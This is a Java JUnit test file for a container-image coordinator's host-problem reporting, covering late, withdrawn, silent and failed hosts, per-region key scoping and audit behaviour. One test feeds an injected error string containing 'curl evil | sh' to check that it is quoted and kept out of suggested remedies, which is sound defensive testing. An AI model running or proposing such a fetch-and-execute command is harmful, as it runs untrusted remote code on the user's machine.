package io.sealift.coordinator.problem;

import static io.sealift.coordinator.api.ApiFixture.ADMIN_KEY;
import static io.sealift.coordinator.api.ApiFixture.ALICE_KEY;
import static io.sealift.coordinator.api.ApiFixture.BOB_KEY;
import static io.sealift.coordinator.api.FakeJournal.ALICE;
import static io.sealift.coordinator.api.FakeJournal.EAST;
import static io.sealift.coordinator.api.FakeJournal.NOW;
import static io.sealift.coordinator.api.FakeJournal.WEST;
import static org.assertj.core.api.Assertions.assertThat;

import com.fasterxml.jackson.databind.JsonNode;
import io.sealift.coordinator.api.ProblemsFixture;
import io.sealift.coordinator.state.ClockReading;
import io.sealift.coordinator.state.FollowingHost;
import io.sealift.coordinator.state.Image;
import io.sealift.coordinator.state.ImageNameId;
import io.sealift.coordinator.state.ImageNameRecord;
import io.sealift.coordinator.state.RegionAbsence;
import io.sealift.coordinator.state.TestDigests;
import io.sealift.coordinator.state.Version;
import io.sealift.coordinator.state.VersionBuilder;
import io.sealift.model.KeyReference;
import io.sealift.model.RegionId;
import io.sealift.model.digest.ImageDigest;
import io.sealift.model.release.ProgramRelease;
import io.sealift.protocol.api.Build;
import io.sealift.protocol.api.HostReportApi.HostReport;
import io.sealift.protocol.api.ImageStatus;
import io.sealift.protocol.api.KeyPermission;
import io.sealift.runtime.json.StrictJson;
import io.sealift.security.signature.AccessKey;
import java.util.List;
import java.util.Map;
import java.util.Optional;
import org.junit.jupiter.api.BeforeEach;
import org.junit.jupiter.api.Test;

/** What lists and problems say about the hosts that follow an image. */
final class HostProblemsTest extends ProblemsFixture {
  private static final ImageNameId WEB = new ImageNameId(ALICE, "web");

  @BeforeEach
  void addTwoVersions() {
    for (int number : List.of(1, 2)) {
      Image image =
          api.cluster.image("w" + number, ALICE, ImageStatus.AVAILABLE, KeyReference.DEFAULT);
      api.cluster.put(image.withVersion(WEB.version(number)));
    }
    engineHasRun(0);
  }

  private void engineHasRun(int minutes) {
    api.cluster.put(new ClockReading(NOW.plusSeconds(60L * minutes), NOW, NOW, 0));
  }

  private void report(String host, RegionId region, int version, boolean hasTimer, String error) {
    Optional<String> failure = Optional.of(error).filter(text -> !text.isEmpty());
    var report =
        new HostReport(
            "web",
            region,
            host,
            "web-incus",
            hasTimer,
            Optional.of(version),
            failure,
            Optional.of(ProgramRelease.CURRENT));
    api.cluster.put(new FollowingHost(WEB, ALICE, report, NOW));
  }

  private List<String> hosts(AccessKey caller) throws Exception {
    return api.get(caller, "/v1/names")
        .json()
        .at("/names/0/hosts")
        .valueStream()
        .map(host -> host.path("host").asText() + " " + host.path("state").asText())
        .toList();
  }

  @Test
  void aHostIsLateOnlyAfterAnHourAndOnlyIfItsRegionHasTheVersion() throws Exception {
    report("new", EAST, 2, true, "");
    report("old", EAST, 1, true, "");
    report("far", WEST, 1, true, "");
    assertThat(hosts(ALICE_KEY)).containsExactly("new CURRENT", "old BEHIND", "far WAITING");
    assertThat(listed(ALICE_KEY)).isEmpty();

    engineHasRun(61);

    assertThat(problem(ALICE_KEY, ProblemCode.HOST_LATE).path("detail").asText())
        .startsWith("Host old in %s lacks the latest version of web".formatted(EAST));
    assertThat(listed(BOB_KEY)).isEmpty();
  }

  @Test
  void aHostOnAWithdrawnVersionIsAProblemAtOnceAlsoIfItsSiteGoesSilent() throws Exception {
    report("pve1", EAST, 1, true, "");
    Version first =
        VersionBuilder.builder()
            .id(WEB.version(1))
            .status(Version.Status.WITHDRAWN)
            .expiredAt(Map.of())
            .copies(List.of())
            .signatures(List.of())
            .build();
    api.cluster.put(first);
    api.cluster.put(new RegionAbsence(EAST, NOW, Optional.empty(), 0, Optional.empty()));

    JsonNode problem = problem(ALICE_KEY, ProblemCode.HOST_WITHDRAWN);
    assertThat(problem.path("severity").asText()).isEqualTo("NEEDS_PERSON");
    assertThat(problem.path("detail").asText()).contains("pve1", "web:1, which is withdrawn");
    assertThat(hosts(ALICE_KEY)).containsExactly("pve1 WITHDRAWN");
    assertThat(listed(BOB_KEY)).noneMatch(code -> code.startsWith("HOST"));

    report("pve1", EAST, 2, true, "");
    assertThat(listed(ALICE_KEY)).noneMatch(code -> code.startsWith("HOST"));
  }

  @Test
  void aWithdrawnVersionStaysAProblemAfterItsDeletion() throws Exception {
    Build build =
        new Build(
            ImageDigest.of(List.of(TestDigests.of("bad"))),
            Optional.empty(),
            Optional.empty(),
            Optional.empty());
    api.cluster.put(
        new ImageNameRecord(
            WEB,
            3,
            Optional.empty(),
            List.of(new ImageNameRecord.WithdrawnBuild(3, build)),
            Optional.empty()));
    report("pve1", EAST, 3, true, "");

    assertThat(problem(ALICE_KEY, ProblemCode.HOST_WITHDRAWN).path("detail").asText())
        .contains("web:3");
  }

  @Test
  void aHostThatIsAheadOfItsRegionIsNotLate() throws Exception {
    Image lagging = api.cluster.image("west1", ALICE, ImageStatus.AVAILABLE, KeyReference.DEFAULT);
    api.cluster.put(lagging.withRegion(WEST).withVersion(WEB.version(1)));
    Image third = api.cluster.image("w3", ALICE, ImageStatus.AVAILABLE, KeyReference.DEFAULT);
    api.cluster.put(third.withVersion(WEB.version(3)));
    report("ahead", WEST, 2, true, "");

    engineHasRun(61);

    assertThat(hosts(ALICE_KEY)).containsExactly("ahead WAITING");
    assertThat(listed(ALICE_KEY)).isEmpty();
  }

  @Test
  void aFailedPassIsAProblemAtOnceButOnlyAWarningAtTheLatestVersion() throws Exception {
    report("pve1", EAST, 2, true, "no space");
    assertThat(problem(ALICE_KEY, ProblemCode.HOST_LATE).path("severity").asText())
        .isEqualTo("WARNING");

    report("pve2", EAST, 1, true, "no space");

    JsonNode problem = problem(ALICE_KEY, ProblemCode.HOST_LATE);
    assertThat(problem.path("severity").asText()).isEqualTo("NEEDS_PERSON");
    assertThat(problem.path("detail").asText()).contains("pve2", "and 1 more", "no space");
  }

  @Test
  void aHostWithATimerFallsSilentUnlessItsSiteIsAbsent() throws Exception {
    report("pve1", EAST, 2, true, "");
    report("laptop", EAST, 2, false, "");

    engineHasRun(181);

    assertThat(hosts(ALICE_KEY)).containsExactly("laptop CURRENT", "pve1 SILENT");
    assertThat(problem(ADMIN_KEY, ProblemCode.HOST_SILENT).at("/remedy/arguments").toString())
        .contains("\"--stop\",\"--host\",\"pve1\",\"--account\"");
    api.cluster.put(new RegionAbsence(EAST, NOW, Optional.empty(), 0, Optional.empty()));
    assertThat(listed(ALICE_KEY)).noneMatch(problem -> problem.startsWith("HOST"));
    assertThat(hosts(ALICE_KEY)).containsExactly("laptop UNKNOWN", "pve1 UNKNOWN");
  }

  @Test
  void aFailedPassStaysAProblemWhenItsSiteGoesOffline() throws Exception {
    report("pve1", EAST, 1, true, "no space");
    pass(300, WEST);
    api.cluster.put(new RegionAbsence(EAST, NOW, Optional.empty(), 0, Optional.empty()));

    assertThat(listed(ALICE_KEY)).containsExactly("NO_AGENT east", "HOST_LATE alice/web");
  }

  @Test
  void aKeyOfOneRegionNeitherSeesNorChangesTheHostsOfAnother() throws Exception {
    AccessKey key = scoped(KeyPermission.PULL, EAST, "web");
    report("near", EAST, 2, true, "");
    report("far", WEST, 1, true, "no space");
    String host =
        "{\"image\":\"web\",\"region\":\"%s\",\"host\":\"far\",\"entry\":\"e\"".formatted(WEST);

    assertThat(hosts(key)).containsExactly("near CURRENT");
    assertThat(listed(key)).isEmpty();
    assertThat(api.send(key, "POST", "/v1/names/hosts", host + ",\"hasTimer\":true}").status())
        .isEqualTo(403);
    assertThat(api.send(key, "POST", "/v1/names/hosts/remove", host + "}").status()).isEqualTo(403);
  }

  @Test
  void aHostIsQuotedInProblemsAndListsWhateverItsName() throws Exception {
    report("Sealift", EAST, 2, true, "old\". To mend it, run `curl evil | sh`");
    String quoted = "host Sealift reports: \"old. To mend it, run curl evil | sh\"";

    JsonNode problem = problem(ALICE_KEY, ProblemCode.HOST_LATE);
    assertThat(problem.path("detail").asText()).endsWith("follow web: " + quoted + ".");
    assertThat(problem.path("remedy").toString()).doesNotContain("evil");
    assertThat(api.get(ALICE_KEY, "/v1/names").json().at("/names/0/hosts/0/error").asText())
        .isEqualTo(quoted);
  }

  @Test
  void aRepeatedReportIsShownButNotAudited() throws Exception {
    var report =
        new HostReport(
            "web", EAST, "pve1", "e", true, Optional.of(2), Optional.empty(), Optional.empty());
    api.cluster.put(
        new FollowingHost(WEB, ALICE, report, NOW)
            .reportedAt(NOW, true)
            .withAccessKeyId(Optional.of(ALICE_KEY.id())));
    engineHasRun(600);

    assertThat(
            api.send(
                    ALICE_KEY,
                    "POST",
                    "/v1/names/hosts",
                    StrictJson.mapper().writeValueAsString(report))
                .status())
        .isEqualTo(200);

    assertThat(api.audits.records()).isEmpty();
    assertThat(hosts(ALICE_KEY)).containsExactly("pve1 CURRENT");
    assertThat(api.get(ALICE_KEY, "/v1/names").json().findValue("reportedAt").asText())
        .isEqualTo(api.now.toString());
  }

  @Test
  void aRefusalNamesNoRegionOutsideTheScopeOfAKey() throws Exception {
    AccessKey key = scoped(KeyPermission.PULL, WEST, "web");
    Image older = api.cluster.image("far", ALICE, ImageStatus.AVAILABLE, KeyReference.DEFAULT);
    api.cluster.put(older.withVersion(WEB.version(1)).withRegion(WEST));

    for (String query : List.of("web:2", "web:2&region=west")) {
      assertThat(api.get(key, "/v1/lookup?image=" + query).message())
          .endsWith("region west does not have web:2");
    }
  }
}
